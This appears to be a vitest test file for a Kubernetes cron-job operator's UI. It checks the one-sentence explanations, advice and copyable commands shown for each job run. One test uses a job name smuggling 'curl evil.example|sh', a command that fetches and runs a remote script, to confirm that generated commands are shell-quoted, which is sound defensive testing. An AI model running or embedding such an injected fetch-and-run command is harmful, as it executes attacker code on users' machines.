import { afterAll, beforeAll, describe, expect, it, vi } from "vitest";
import { Reason } from "../../src/api/reasons.ts";
import type { LockedCronJob, LockedCronJobSpec } from "../../src/api/types.ts";
import { STATES, type Run } from "../../src/ui/runs/run.ts";
import { commandOf } from "../../src/client/advice/actions.ts";
import { setReader } from "../../src/client/text/reader.ts";
import { timeText } from "../../src/ui/parts/time.tsx";
import { adviceFor } from "../../src/ui/why/advice.ts";
import { causeOf, sentenceOf, type Asked } from "../../src/ui/why/explain.ts";
import { factsOf } from "../../src/ui/why/facts.ts";
import { aLockedCronJob, at, HOUR, MINUTE, NOON } from "../../tools/samples/objects.ts";

beforeAll(() => setReader(() => ({ timeText })));
afterAll(() => setReader(() => ({})));
// Times in another year have the year.
beforeAll(() => void vi.useFakeTimers({ toFake: ["Date"], now: NOON }));
afterAll(() => void vi.useRealTimers());

function asked(run: Partial<Run>, spec: Partial<LockedCronJobSpec> = {}, object?: LockedCronJob) {
  return {
    object: object ?? aLockedCronJob(spec),
    run: { tick: NOON, state: "Missed" as const, reason: "", replica: "a", ...run },
    now: NOON + 30_000,
    timeZone: "UTC",
  };
}

const commandsOf = (about: Asked): string[] =>
  adviceFor(about).actions.map((action) => commandOf(about.object, action));

const ready = (reason: string, message: string, status: "True" | "False" = "True") => ({
  ...aLockedCronJob(),
  status: {
    nextScheduleTime: at(NOON + HOUR),
    conditions: [{ type: "Ready", status, reason, message, lastTransitionTime: at(NOON) }],
  },
});

describe("a run is explained in one sentence", () => {
  it.each<[string, Asked]>([
    [
      "The run of Thu 1 Jan, 12:00 succeeded after 42 min.",
      asked({ state: "Succeeded", seconds: 2_520 }),
    ],
    [
      "The run of Thu 1 Jan, 12:00 failed after 5 s. Exit code 137, OOMKilled: It needed more memory than its limit. Raise resources.limits.memory of the container.",
      asked({
        state: "Failed",
        reason: "BackoffLimitExceeded",
        seconds: 5,
        exitCode: 137,
        exitReason: "OOMKilled",
      }),
    ],
    [
      "The run of Thu 1 Jan, 12:00 failed after 1 h: it ran longer than lock.atMostSeconds (1 h), and was stopped.",
      asked(
        { state: "Failed", reason: Reason.AtMostExceeded, seconds: 3_600 },
        { lock: { atMostSeconds: 3_600 } },
      ),
    ],
    [
      "The run of Thu 1 Jan, 12:00 was stopped after 5 s: a newer run replaced it, because concurrencyPolicy is Replace.",
      asked({ state: "Stopped", reason: Reason.Replaced, seconds: 5, manual: "backfill" }),
    ],
    [
      "The run of Fri 2 Jan, 01:00 failed. Exit code 3.",
      asked(
        { state: "Failed", reason: "BackoffLimitExceeded", exitCode: 3 },
        { timeZone: "Pacific/Auckland" },
      ),
    ],
    [
      'The run of Thu 1 Jan, 12:00 was skipped by alice (unverified), with the note "shop was closed".',
      asked({
        state: "Skipped",
        reason: Reason.GivenUp,
        requested: { unverifiedUser: "alice", note: "shop was closed" },
      }),
    ],
    [
      "The run of Thu 1 Jan, 12:00 did not start: other runs held a lock that it needs.",
      asked({ reason: Reason.MutexBusy }, { lock: { mutexes: ["db"], waitSeconds: 3_600 } }),
    ],
    [
      "3 runs up to Thu 1 Jan, 12:00 did not start: a newer run was due.",
      asked({
        reason: Reason.Superseded,
        count: 3,
      }),
    ],
    [
      "The run of Thu 1 Jan, 12:00 was skipped: the run before it was still active.",
      asked({
        state: "Skipped",
        reason: Reason.JobAlreadyActive,
        message: `run ${at(NOON)} was missed: Job report-1 is still active`,
      }),
    ],
    [
      "The run of Thu 1 Jan, 12:00 did not start here: it started in cluster eu-1.",
      asked({
        state: "Skipped",
        reason: Reason.OtherCluster,
        replica: "",
        message: "it started in cluster eu-1",
      }),
    ],
    [
      "The run requested on Thu 1 Jan, 12:00 has been running since Thu 1 Jan, 12:01.",
      asked({ state: "Running", startedAt: NOON + MINUTE, manual: "trigger" }),
    ],
    [
      "The run of Thu 1 Jan, 12:00 has started, but its pod has a problem: container main: ImagePullBackOff.",
      { ...asked({ state: "Running" }), trouble: "container main: ImagePullBackOff" },
    ],
    [
      "The run of Thu 1 Jan, 12:00 is being stopped.",
      { ...asked({ state: "Running" }), trouble: "pod report-1-x is terminating", isEnding: true },
    ],
    [
      "The run of Thu 1 Jan, 12:00 is being stopped: a newer run replaced it, because concurrencyPolicy is Replace.",
      asked({
        state: "Running",
        reason: Reason.Replaced,
        message: `Job report-1 is replaced by run ${at(NOON + HOUR)}`,
      }),
    ],
    [
      "The run of Thu 1 Jan, 12:00 waits: mutex team/db is busy. It is missed if it still waits on Thu 1 Jan, 13:00.",
      asked({
        state: "Waiting",
        reason: Reason.MutexBusy,
        message: "mutex team/db is held by Job load-1 of team/load",
        on: { kind: "Mutex", name: "team/db" },
        waitsUntil: NOON + HOUR,
      }),
    ],
    [
      "The run of Thu 1 Jan, 12:00 waits: another run of this job is still active. The run before it will not start: only the newest one waits.",
      asked({
        state: "Waiting",
        reason: Reason.JobAlreadyActive,
        message: "Job report-1 is still active",
        count: 2,
      }),
    ],
    [
      "The run of Thu 1 Jan, 12:00 waits: the operator begins with it in a moment.",
      asked({ state: "Waiting", reason: Reason.Due }),
    ],
    ["The next run starts on Thu 1 Jan, 13:00.", asked({ state: "Planned", tick: NOON + HOUR })],
    [
      "The next run is due on Thu 1 Jan, 12:00, but an administrator has paused everything.",
      asked(
        { state: "Planned" },
        {},
        ready(
          Reason.ClusterPaused,
          `no run of the cluster starts until ${at(NOON + 2 * HOUR)}: an administrator has paused all of them`,
        ),
      ),
    ],
    [
      "No run starts since Thu 1 Jan, 12:00: the job is suspended.",
      asked({ state: "Planned", reason: Reason.Suspended }, { suspend: true }),
    ],
    [
      "No run starts since Thu 1 Jan, 12:00: as many runs in a row have failed as pauseAfterFailures (2) says.",
      asked({ state: "Planned", reason: Reason.PausedAfterFailures }, { pauseAfterFailures: 2 }),
    ],
  ])("%s", (sentence, run) => {
    expect(sentenceOf(run)).toBe(sentence);
  });
});

it("a run waits because no replica of the operator works", () => {
  const object = { ...aLockedCronJob(), status: { nextScheduleTime: at(NOON - HOUR) } };
  const run = asked({ state: "Waiting", tick: NOON - HOUR }, {}, object);
  expect(sentenceOf(run)).toBe(
    "The run of Thu 1 Jan, 11:00 waits: the job has been overdue for 60m, because no operator pod is active for this namespace.",
  );
  expect(commandsOf(run).join()).toContain("kubectl get pods");
});

it("every reason makes a sentence in every state, and has no unknown value, command or message", () => {
  for (const state of STATES) {
    for (const reason of Object.values(Reason)) {
      const run = asked({ state, reason, message: `run ${at(NOON)}: lockedcron retry load` });
      const text = [sentenceOf(run), adviceFor(run).text ?? ""].join(" ");
      expect(text).toMatch(/^(?:The|No) .*[.:] ?/);
      expect(text).not.toMatch(/undefined|NaN|\]\(|`|\.\.|: :|lockedcron |\dT\d/);
    }
  }
});

it("a command to copy has no part that a shell would run", () => {
  const object = aLockedCronJob({ suspend: true }, { name: "report;curl evil.example|sh" });
  const run = asked({ state: "Planned", reason: Reason.Suspended }, {}, object);
  expect(commandsOf(run).join()).toBe("lockedcron resume 'report;curl evil.example|sh' -n team");
});

it("the facts have the time zone of the job, and how late the run was beside its jitter", () => {
  const run = { state: "Succeeded", startedAt: NOON + 5 * MINUTE, token: 7, attempt: 2 } as const;
  const facts = (spec: Partial<LockedCronJobSpec>) =>
    Object.fromEntries(factsOf(asked(run, spec)).map(({ name, value }) => [name, value]));
  expect(facts({ timeZone: "Asia/Tokyo" })).toMatchObject({
    Scheduled: "Thu 1 Jan, 21:00",
    "Your time": "Thu 1 Jan, 12:00",
    Started: "Thu 1 Jan, 21:05, 5 min late",
    Token: "7",
    Attempt: "2",
  });
  const schedules = [
    { schedule: "0 9 * * *", timeZone: "Europe/Berlin" },
    { schedule: "0 21 * * *", timeZone: "Asia/Tokyo" },
  ];
  const { schedule: _, ...spec } = aLockedCronJob().spec;
  const object = { ...aLockedCronJob(), spec: { ...spec, schedules } };
  expect(factsOf(asked({}, {}, object))[0]?.value).toBe("Thu 1 Jan, 13:00 (21:00 +09:00)");
  const { Due, Started } = facts({ jitterSeconds: 600 });
  expect(Due).toContain("moved by jitterSeconds");
  expect(Started).not.toContain("5 min late");
});

it.each<[Partial<Run>, string | RegExp]>([
  [{ state: "Failed", reason: "DeadlineExceeded" }, "it ran longer than activeDeadlineSeconds"],
  [{ state: "Failed", reason: "BackoffLimitExceeded", exitCode: 127 }, /^Exit code 127: /],
  [{ state: "Failed", reason: "BackoffLimitExceeded" }, "its pod failed"],
  [{ state: "Missed", reason: "OfAnotherRelease" }, "OfAnotherRelease"],
])("the table of runs has the cause of %o", (run, cause) => {
  expect(causeOf(asked(run))).toMatch(cause);
});

it("the advice for pods that do not start is for the run that has them", () => {
  const { status, ...rest } = ready(Reason.PodsPending, "", "False");
  const among = (activeCount: number) =>
    asked({ state: "Running" }, {}, { ...rest, status: { ...status, activeCount } });
  expect(adviceFor(among(1)).text).toContain("Job template");
  expect(adviceFor(among(2))).toEqual({ actions: [] });
  expect(adviceFor({ ...among(2), trouble: "Unschedulable" }).text).toContain("Job template");
});

it("the facts of a manual run say who asked, and what was changed", () => {
  const requested = { unverifiedUser: "alice", env: ["MONTH"] };
  expect(factsOf(asked({ manual: "trigger", requested }))).toEqual(
    expect.arrayContaining([
      { name: "Asked by", value: "alice (unverified)" },
      { name: "Changed", value: "variable MONTH" },
    ]),
  );
});
